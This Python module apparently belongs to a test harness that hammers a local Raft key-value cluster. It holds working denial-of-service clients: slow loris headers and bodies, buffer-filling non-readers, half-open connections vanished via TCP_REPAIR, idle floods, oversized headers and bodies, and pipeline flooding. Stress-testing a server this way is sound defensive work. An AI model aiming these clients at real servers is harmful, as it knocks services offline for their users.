"""Hostile HTTP clients. Each is a coroutine that runs until it is cancelled."""

from __future__ import annotations

import asyncio
import socket
import struct
import time
from collections import Counter
from collections.abc import Awaitable, Callable
from dataclasses import dataclass, field

#: A key with a large value, for clients that do not read responses.
BIG_KEY = "hostile-big"
HOST = "127.0.0.1"
IDLE_COUNT = 10_000
#: A Linux socket option without a name in `socket`: with it, close sends nothing to the other side.
_TCP_REPAIR = 19
_SECONDS_BEFORE_AGAIN = 0.2
_PIECE = b"x" * 65536


@dataclass(frozen=True)
class Target:
    """The ports of the target cluster, the leader's first."""

    http_ports: list[int]
    raft_ports: list[int]
    node_ids: list[str]
    cluster_id: str
    #: Recorded connections to one of the nodes in hexadecimal, and the name of that node.
    recorded: list[str] = field(default_factory=list)
    recorded_port: int = 0


@dataclass
class Connections:
    """The state of the connections of an attack."""

    counts: Counter[str] = field(default_factory=Counter)
    longest_seconds: float = 0.0

    def ended(self, how: str, began: float) -> None:
        """Record that the node closed a connection that was opened at this time."""
        self.counts[how] += 1
        self.longest_seconds = max(self.longest_seconds, time.monotonic() - began)


Attacker = Callable[[Target, Connections, int], Awaitable[None]]


async def dial(port: int, connections: Connections) -> tuple[asyncio.StreamReader, asyncio.StreamWriter]:
    """Retry until the connection is open."""
    while True:
        try:
            connection = await asyncio.open_connection(HOST, port)
        except OSError:
            connections.counts["refused"] += 1
            await asyncio.sleep(_SECONDS_BEFORE_AGAIN)
        else:
            connections.counts["opened"] += 1
            return connection


async def end_of(reader: asyncio.StreamReader) -> str:
    """Return how the node closed a connection: the last status, or `cut`."""
    last = "cut"
    try:
        while data := await reader.read(65536):
            if data.startswith(b"HTTP/1.1 "):
                last = data[9:12].decode()
    except OSError:
        pass
    return last


async def _drip(target: Target, connections: Connections, head: bytes) -> None:
    """Send one byte per second forever."""
    while True:
        reader, writer = await dial(target.http_ports[0], connections)
        began = time.monotonic()
        ended = asyncio.ensure_future(end_of(reader))
        writer.write(head)
        while not ended.done():
            writer.write(b"a")
            await asyncio.wait({ended}, timeout=1.0)
        connections.ended(await ended, began)
        writer.transport.abort()
        await asyncio.sleep(1.0)


async def slow_headers(target: Target, connections: Connections, number: int) -> None:
    """Send a request header with one byte per second (slow loris)."""
    await _drip(target, connections, b"GET /status HTTP/1.1\r\nHost: h\r\nX-Slow: ")


async def slow_bodies(target: Target, connections: Connections, number: int) -> None:
    """Send a request body with one byte per second."""
    await _drip(target, connections, b"POST /key HTTP/1.1\r\nHost: h\r\nContent-Length: 100000\r\n\r\n")


async def non_reader(target: Target, connections: Connections, number: int) -> None:
    """Send requests with large responses, and read nothing."""
    loop = asyncio.get_running_loop()
    request = f"GET /key/{BIG_KEY} HTTP/1.1\r\nHost: h\r\n\r\n".encode() * 20
    while True:
        with socket.socket() as sock:
            sock.setsockopt(socket.SOL_SOCKET, socket.SO_RCVBUF, 4096)
            sock.setblocking(False)
            began = time.monotonic()
            try:
                await loop.sock_connect(sock, (HOST, target.http_ports[0]))
                connections.counts["opened"] += 1
                while True:
                    await loop.sock_sendall(sock, request)
            except OSError:
                connections.ended("cut", began)
        await asyncio.sleep(_SECONDS_BEFORE_AGAIN)


async def half_open(target: Target, connections: Connections, number: int) -> None:
    """Send a write request, and disappear before the response without closing the connection."""
    while True:
        sock = socket.create_connection((HOST, target.http_ports[0]), 5)
        connections.counts["opened"] += 1
        body = b'{"hostile-vanished":"yes"}'
        whole = b"POST /key HTTP/1.1\r\nHost: h\r\nContent-Length: %d\r\n\r\n%b" % (len(body), body)
        sock.sendall(whole if number % 2 else whole[:-1])
        sock.setsockopt(socket.IPPROTO_TCP, _TCP_REPAIR, 1)
        sock.close()
        connections.counts["vanished"] += 1
        await asyncio.sleep(1.0)


async def idler(target: Target, connections: Connections, number: int) -> None:
    """Connect and send nothing; reconnect some time after a disconnect."""
    await asyncio.sleep(number / 2000)
    while True:
        reader, writer = await dial(target.http_ports[0], connections)
        began = time.monotonic()
        connections.ended(await end_of(reader), began)
        writer.transport.abort()
        await asyncio.sleep(30)


async def _repeat(target: Target, connections: Connections, said: bytes, more: bytes, number: int) -> None:
    """Send data, and more of it as long as the node reads; read the response; repeat."""
    await asyncio.sleep(number / 50)
    while True:
        reader, writer = await dial(target.http_ports[0], connections)
        began = time.monotonic()
        ended = asyncio.ensure_future(end_of(reader))
        try:
            writer.write(said)
            for _ in range(40):
                writer.write(more)
                await writer.drain()
        except OSError:
            pass
        connections.ended(await ended, began)
        writer.transport.abort()
        await asyncio.sleep(_SECONDS_BEFORE_AGAIN)


async def oversize_headers(target: Target, connections: Connections, number: int) -> None:
    """Send a header of 64 KiB, or a thousand headers."""
    many = b"".join(b"X-%d: y\r\n" % place for place in range(1000))
    headers = many if number % 2 else b"X-Long: " + _PIECE
    await _repeat(target, connections, b"GET /status HTTP/1.1\r\nHost: h\r\n" + headers, b"y", number)


async def oversize_bodies(target: Target, connections: Connections, number: int) -> None:
    """Announce a body of ten gigabytes, or send it in chunks."""
    head = b"POST /key HTTP/1.1\r\nHost: h\r\n"
    if number % 2:
        await _repeat(target, connections, head + b"Content-Length: 10000000000\r\n\r\n", _PIECE, number)
    else:
        await _repeat(target, connections, head + b"Transfer-Encoding: chunked\r\n\r\n", b"10000\r\n" + _PIECE + b"\r\n", number)


async def pipeline(target: Target, connections: Connections, number: int) -> None:
    """Send requests continuously, but read only a few responses per second; half of them are handled only by twisted.web."""
    request = b"GET %b/key/hostile-none HTTP/1.1\r\nHost: h\r\n\r\n" % (b"http://h" if number % 2 else b"") * 100
    while True:
        reader, writer = await dial(target.http_ports[0], connections)
        began = time.monotonic()

        async def send(writer: asyncio.StreamWriter = writer) -> None:
            while True:
                writer.write(request)
                await writer.drain()

        sending = asyncio.ensure_future(send())
        try:
            while await reader.read(16384):
                connections.counts["pieces of answers"] += 1
                await asyncio.sleep(1.0)
        except OSError:
            pass
        finally:
            sending.cancel()
        connections.ended("cut", began)
        writer.transport.abort()


def missing_for_half_open() -> str | None:
    """Return why clients cannot disappear on this machine."""
    try:
        with socket.socket() as sock:
            sock.setsockopt(socket.IPPROTO_TCP, _TCP_REPAIR, 1)
            # This only shows that the repair mode is permitted.
            struct.unpack("i", sock.getsockopt(socket.IPPROTO_TCP, _TCP_REPAIR, 4))
    except OSError as error:
        return f"TCP_REPAIR is not permitted ({error.strerror})"
    return None
